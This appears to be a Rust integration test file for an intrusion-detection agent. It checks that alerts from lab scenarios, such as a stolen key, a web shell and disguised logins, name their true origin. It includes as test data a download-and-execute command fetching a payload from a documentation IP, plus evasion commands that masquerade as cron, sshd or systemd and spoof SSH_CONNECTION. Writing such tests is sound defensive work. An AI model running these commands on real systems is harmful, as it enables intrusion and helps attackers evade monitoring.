//! Administration and intrusions in the lab of `dev/lab`, with real systemd, sshd, cron and Apache.

#![expect(clippy::unwrap_used, reason = "tests panic on errors")]

use std::collections::BTreeSet;

use serde_json::Value;
use tiercel_tests::harness::{Lab, skip};

const BACKUP: &str = "/usr/local/sbin/backup-etc";

fn start_or_skip(test: &str) -> Option<Lab> {
    if let Some(why) = Lab::missing_requirement() {
        skip(test, &why);
        return None;
    }
    Some(Lab::start().unwrap())
}

/// Returns the host of an alert and its fields `origin.*`, as far as the alert has them.
fn origin_of(alert: &Value) -> String {
    let fields = ["kind", "user", "address", "name", "entry"]
        .map(|name| &alert["output_fields"][format!("origin.{name}")]);
    let parts = std::iter::once(&alert["hostname"]).chain(fields);
    Vec::from_iter(parts.filter_map(Value::as_str)).join(" | ")
}

/// Checks that the alerts have exactly these origins, each at least once.
#[track_caller]
fn check_origins(alerts: &[Value], expected: &[impl AsRef<str>]) {
    let found: BTreeSet<String> = alerts.iter().map(origin_of).collect();
    let expected: BTreeSet<String> = expected.iter().map(|text| text.as_ref().into()).collect();
    assert_eq!(found, expected, "{:#}", Value::from(alerts));
}

fn on_all_hosts(origin: &str) -> [String; 3] {
    ["web-1", "db-1", "app-1"].map(|host| format!("{host} | {origin}"))
}

fn has_priority(alerts: &[Value], priority: &str) -> bool {
    alerts.iter().any(|alert| alert["priority"] == priority)
}

#[test]
fn alerts_of_the_scenarios_have_their_true_origins() {
    let Some(lab) = start_or_skip("the scenarios of the lab") else {
        return;
    };
    assert_eq!(lab.alerts().unwrap(), [] as [Value; 0]);

    // Ordinary work. Each command of Alice has a connection of its own.
    let alice = format!("login | alice | {}", Lab::A);
    check_origins(&lab.play("administration").unwrap(), &on_all_hosts(&alice));
    for _ in 0..2 {
        let backup = format!("job | root | {BACKUP}");
        check_origins(&lab.play("backup").unwrap(), &on_all_hosts(&backup));

        let timer = "job | root | password-report.timer";
        check_origins(&lab.play("timer").unwrap(), &on_all_hosts(timer));
    }

    // The client A has started tmux, but only B is logged in when the command is typed.
    let tmux = format!("db-1 | login | alice | {} | tmux", Lab::B);
    check_origins(&lab.play("tmux").unwrap(), &[tmux]);

    let thief = format!("app-1 | login | alice | {}", Lab::C);
    check_origins(&lab.play("stolen-key").unwrap(), &[thief]);

    let web_shell = lab.play("web-shell").unwrap();
    check_origins(
        &web_shell,
        &[
            "web-1 | service | apache2.service | CGI program lookup",
            &format!("db-1 | login | deploy | {}", Lab::WEB_1),
            "web-1 | job | www-data | curl -s -o /var/tmp/update http://203.0.113.80/update; \
             chmod +x /var/tmp/update; /var/tmp/update 0",
        ],
    );
    assert_eq!(web_shell[0]["rule"], "Shell started by a web server");

    let quiet = lab.play("quiet-intruder").unwrap();
    check_origins(&quiet, &[format!("web-1 | login | deploy | {}", Lab::D)]);
    assert!(!has_priority(&quiet, "Critical") && !has_priority(&quiet, "Error"));
}

#[test]
fn login_cannot_pass_as_another_origin() {
    let Some(lab) = start_or_skip("disguises in the lab") else {
        return;
    };
    let intruder = format!("db-1 | login | alice | {}", Lab::C);
    let backups_of = |command: &str| {
        let mut alerts = lab.log_in("C", "alice@db-1", command).unwrap();
        alerts.retain(|alert| alert["output_fields"]["proc.name"] == "tar");
        alerts
    };

    // The intruder runs the command of the nightly backup. A pipe to `cat` waits for daemons too.
    let backup = format!("sudo {BACKUP}");
    for disguise in [
        format!(
            "SSH_CONNECTION='{} 1 10.77.0.12 22' INVOCATION_ID=1 {backup}",
            Lab::A
        ),
        format!("cp /bin/dash cron; ./cron -c '{backup}'"),
        format!("cp /bin/dash sshd; sudo ./sshd -c '{backup}' </dev/tcp/web-1/22"),
        format!("setsid --fork sh -c 'sleep 0.3; {backup}' | cat"),
        format!("systemd-run --user --scope --unit=cron {backup}"),
    ] {
        check_origins(&backups_of(&disguise), &[&intruder]);
    }

    // These programs run the command for the intruder, and say so.
    let unit = format!("systemd-run --user --wait --unit=password-report {backup}");
    check_origins(
        &backups_of(&unit),
        &[format!("{intruder} | systemd --user")],
    );
    let screen = format!("screen -D -m {backup}");
    check_origins(&backups_of(&screen), &[format!("{intruder} | screen")]);

    // `at` runs the command later, and has no address.
    let later = format!("echo '{backup}; touch done' | at now; until rm done; do sleep 0.2; done");
    let origin = origin_of(&backups_of(&later)[0]);
    assert!(origin.starts_with("db-1 | login | alice | atd"), "{origin}");

    // An agent that starts during a login finds its address.
    let restart = format!(
        "sudo systemctl restart tiercel-agent
         until curl -sf localhost:8765/readyz; do sleep 0.2; done
         {backup}"
    );
    check_origins(&backups_of(&restart), &[&intruder]);
}
